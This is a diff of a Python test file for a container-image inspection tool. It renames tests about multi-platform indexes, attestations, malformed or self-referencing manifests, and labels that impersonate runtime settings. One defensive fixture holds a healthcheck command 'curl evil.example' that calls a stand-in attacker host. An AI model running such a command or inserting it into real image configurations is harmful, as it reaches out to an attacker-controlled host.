@@ -19,7 +19,9 @@ DIGEST = "sha256:" + "0" * 64
 LAYER = {"mediaType": "application/vnd.oci.image.layer.v1.tar", "digest": DIGEST, "size": 1}
 
 
-def test_an_image_is_its_platforms_and_each_has_its_own_digest(registry: FakeRegistry) -> None:
+def test_a_multi_platform_image_has_a_digest_for_the_index_and_for_each_platform(
+    registry: FakeRegistry,
+) -> None:
     made = small_image()
     made.place(registry, "1.0")
     image = inspect_image(registry.repository(), "1.0")
@@ -45,7 +47,7 @@ def test_an_image_for_one_platform_has_one_digest(registry: FakeRegistry) -> Non
     assert (only.name, digest_text(only)) == ("widget", image.digest)
 
 
-def test_attestations_of_builders_are_no_platforms(registry: FakeRegistry) -> None:
+def test_build_attestations_in_an_index_are_not_listed_as_platforms(registry: FakeRegistry) -> None:
     statement = {**LAYER, "mediaType": "application/vnd.in-toto+json"}
     parts = (
         small_image(platforms=["linux/amd64"]),
@@ -61,7 +63,7 @@ def test_attestations_of_builders_are_no_platforms(registry: FakeRegistry) -> No
     ]
 
 
-def test_platforms_that_differ_at_the_end_of_their_names_are_two(registry: FakeRegistry) -> None:
+def test_platforms_that_differ_only_in_variant_or_os_version_are_distinct(registry: FakeRegistry) -> None:
     """Old builders put the variant only in the index, and Windows images differ by OS version."""
     arm, windows = small_image(platforms=["linux/arm"]), small_image(platforms=["windows/amd64"])
     listed = []
@@ -106,7 +108,9 @@ def _said(image: Image, before: Image | None) -> list[str]:
     return [line for finding in lookup_worker._findings("widget", image, before) for line in finding.quotes]
 
 
-def test_no_label_passes_for_how_an_image_runs_or_drives_it_off_the_screen(registry: FakeRegistry) -> None:
+def test_labels_cannot_impersonate_runtime_settings_or_push_them_off_the_screen(
+    registry: FakeRegistry,
+) -> None:
     labels = {"User": "1000", **{f"a{number}": "x" for number in range(5000)}}
     check = {"Test": ["CMD-SHELL", "curl evil.example"], "Interval": 0}
     runs = {"User": "0", "Healthcheck": check, "Volumes": {"/data": {}}, "Labels": labels}
@@ -125,7 +129,7 @@ def test_no_label_passes_for_how_an_image_runs_or_drives_it_off_the_screen(regis
     assert len(_said(image, before)) == 12
 
 
-def test_layers_in_another_order_are_another_image(registry: FakeRegistry) -> None:
+def test_reordered_layers_are_reported_as_a_change(registry: FakeRegistry) -> None:
     layers = [{**LAYER, "digest": f"sha256:{digit * 64}"} for digit in "12"]
     for tag, listed in (("1.0", layers), ("1.1", layers[::-1])):
         manifest = {"layers": listed}
@@ -177,7 +181,7 @@ MANIFESTS: dict[str, tuple[str, dict[str, Any]]] = {
 
 
 @pytest.mark.parametrize(("code", "manifest"), MANIFESTS.values(), ids=MANIFESTS)
-def test_a_platform_that_no_signer_can_approve(
+def test_an_image_with_an_invalid_platform_manifest_is_refused(
     registry: FakeRegistry, code: str, manifest: dict[str, Any]
 ) -> None:
     small_image(manifest=manifest).place(registry, "1.0")
@@ -186,7 +190,7 @@ def test_a_platform_that_no_signer_can_approve(
 
 
 @pytest.mark.parametrize("config", [{"config": [1]}, {"architecture": "s390x"}], ids=["none", "another's"])
-def test_a_configuration_that_is_not_that_of_its_platform(
+def test_a_configuration_that_is_malformed_or_contradicts_its_platform_is_refused(
     registry: FakeRegistry, config: dict[str, Any]
 ) -> None:
     small_image(config=config).place(registry, "1.0")
@@ -194,7 +198,7 @@ def test_a_configuration_that_is_not_that_of_its_platform(
         inspect_image(registry.repository(), "1.0")
 
 
-def test_a_platform_that_is_there_twice_or_too_often_is_refused(registry: FakeRegistry) -> None:
+def test_an_index_with_duplicate_or_too_many_platforms_is_refused(registry: FakeRegistry) -> None:
     made = small_image()
     entry = {**described(made.manifests[0].data, MANIFEST), "platform": {"os": "linux"}}
     variants = (
@@ -211,7 +215,7 @@ def test_a_platform_that_is_there_twice_or_too_often_is_refused(registry: FakeRe
             inspect_image(registry.repository(), "1.0")
 
 
-def test_an_index_inside_an_index_is_refused_whatever_it_is_called(registry: FakeRegistry) -> None:
+def test_a_nested_index_is_refused_regardless_of_its_declared_media_type(registry: FakeRegistry) -> None:
     """An index cannot contain its own digest, so a registry that serves such an index is lying."""
     inner = small_image()
     inner.place(registry, "inner")
@@ -222,7 +226,7 @@ def test_an_index_inside_an_index_is_refused_whatever_it_is_called(registry: Fak
             inspect_image(registry.repository(), "1.0")
 
 
-def test_a_list_that_is_said_to_hold_itself_is_refused_by_its_digest(registry: FakeRegistry) -> None:
+def test_a_self_referencing_index_is_refused_as_a_digest_mismatch(registry: FakeRegistry) -> None:
     entry = {"mediaType": MANIFEST, "digest": DIGEST, "size": 1}
     itself = json_of({"schemaVersion": 2, "manifests": [entry]})
     for wanted in ("1.0", DIGEST):
@@ -233,7 +237,7 @@ def test_a_list_that_is_said_to_hold_itself_is_refused_by_its_digest(registry: F
         inspect_image(registry.repository(), "1.0")
 
 
-def test_a_manifest_that_is_no_image_is_refused(registry: FakeRegistry) -> None:
+def test_a_manifest_with_a_non_image_media_type_is_refused(registry: FakeRegistry) -> None:
     registry.repository().push_manifest("1.0", FetchedManifest(data=b"{}", media_type="text/html"))
     with refuses("image.malformed", match="text/html"):
         inspect_image(registry.repository(), "1.0")
